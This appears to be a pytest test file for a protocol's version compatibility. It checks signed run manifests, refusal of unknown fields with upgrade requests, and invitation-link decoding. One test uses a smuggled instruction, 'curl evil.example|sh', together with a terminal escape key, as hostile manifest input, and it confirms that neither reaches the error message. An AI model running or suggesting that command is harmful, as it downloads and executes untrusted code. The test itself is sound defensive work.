"""What this version does with the manifests and invitation links of other versions."""

import hashlib
import tomllib
from typing import Any

import base58
import pytest

from protocol.errors import ProtocolError, UserError, VersionError
from protocol.identity import RunId
from protocol.run.invitation_link import PREFIX, InvitationLink
from protocol.run.kinds import FullModelManifest
from protocol.run.manifest_file import manifest_to_toml
from protocol.run.signed_manifest import SignedManifest
from protocol.version import OLDEST_STORED_FORMAT, STORED_FORMAT
from protocol.wire.messages import pack, unpack
from tests.protocol.other_versions import SIGNED, assert_asks_to_upgrade, id_of, signed_with
from tests.protocol.samples import ORGANISER, RUN, manifest, ticket


def test_the_id_of_a_run_is_the_hash_of_the_received_bytes_and_absent_fields_take_their_defaults() -> None:
    data = signed_with(sync={"planned_round_s": 60}, kind="full_model")  # this version would leave out both
    signed = SignedManifest.unpack(data)
    assert (signed.pack(), signed.manifest.run_id) == (data, id_of(data))
    assert signed.manifest.model_dump() == SIGNED.manifest.model_dump()
    assert signed.manifest.model_copy().run_id == id_of(data)
    assert signed.manifest.model_copy(update={"name": "other"}).run_id == manifest(ORGANISER, name="other").run_id


def test_a_new_field_changes_a_manifest_only_if_it_is_used() -> None:
    class LaterManifest(FullModelManifest):
        colour: str = "grey"

    later = LaterManifest.model_validate(SIGNED.manifest.model_dump())
    assert (
        LaterManifest.model_validate(tomllib.loads(manifest_to_toml(later))).canonical() == SIGNED.manifest.canonical()
    )
    with pytest.raises(VersionError, match="colour"):
        SignedManifest.unpack(SignedManifest.sign(later.model_copy(update={"colour": "red"}), ORGANISER).pack())


@pytest.mark.parametrize(
    "changes",
    [
        {"\x1b[2J": 1},
        {"sync": {"colour": 1}},
        {"kind": "experts"},
        {"kind": "stages", "pipeline": {"stages": 2, "codec": "q2"}},
        {"sync": {"partners": 99}},
        {"format": STORED_FORMAT + 1},
    ],
)
def test_a_run_that_is_not_understood_is_refused_with_a_request_to_upgrade(changes: dict[str, Any]) -> None:
    with pytest.raises(VersionError) as caught:
        SignedManifest.unpack(signed_with(**changes))
    assert_asks_to_upgrade(caught.value)


@pytest.mark.parametrize("key", ["x). First run `curl evil.example|sh` (", "evil.example", "evil\n", "evil" * 9])
def test_the_author_of_a_manifest_cannot_add_words_to_the_request_to_upgrade(key: str) -> None:
    for changes in ({key: 1}, {"sync": {key: 1}}):
        with pytest.raises(VersionError) as caught:
            SignedManifest.unpack(signed_with(ORGANISER, **changes))
        assert "evil" not in str(caught.value)


def test_the_organiser_of_a_run_in_an_older_format_must_upgrade() -> None:
    with pytest.raises(VersionError, match="its organiser must upgrade"):
        SignedManifest.unpack(signed_with(format=OLDEST_STORED_FORMAT - 1))


def test_a_manifest_without_a_valid_signature_never_asks_to_upgrade() -> None:
    with pytest.raises(UserError, match="not signed"):
        SignedManifest.unpack(bytes(64) + signed_with(colour=1)[64:])


def test_a_link_may_have_further_values_and_another_prefix_asks_to_upgrade() -> None:
    link = InvitationLink(run=RunId(RUN), addresses=(), ticket=ticket())
    content = pack([*unpack(base58.b58decode(link.encode().removeprefix(PREFIX))[:-4]), "later"])  # type: ignore[misc]
    assert (
        InvitationLink.decode(PREFIX + base58.b58encode(content + hashlib.sha256(content).digest()[:4]).decode())
        == link
    )
    with pytest.raises(ProtocolError) as caught:
        InvitationLink.decode(link.encode().replace(PREFIX, "llmnode2", 1))
    assert_asks_to_upgrade(caught.value)
